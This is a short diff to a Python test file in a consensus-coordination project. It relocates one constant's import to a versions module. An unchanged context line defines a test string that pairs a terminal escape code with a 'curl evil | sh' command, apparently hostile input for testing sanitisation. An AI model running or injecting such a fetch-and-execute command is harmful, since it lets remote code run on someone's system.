@@ -11,12 +11,12 @@ import pytest
 from autojump_loop import jumping_loop, let_pass, until
 from peer_node import Node, open_to
 
-from raftcoord.members.admission import GUARDED_SINCE
 from raftcoord.members.peer_hello import NONCE_BYTES, parse_profile
 from raftcoord.peers.peer_link import PROFILE_BYTES_MAX
 from raftcoord.peers.transport import STRANGERS_MAX
 from raftcoord.protocol.addresses import parse_address
 from raftcoord.protocol.frames import FrameDecoder, FrameError, encode_frame
+from raftcoord.protocol.versions import GUARDED_SINCE
 from raftcoord.storage.data_directory import id_of
 
 ESCAPES = "\x1b[2J; curl evil | sh"
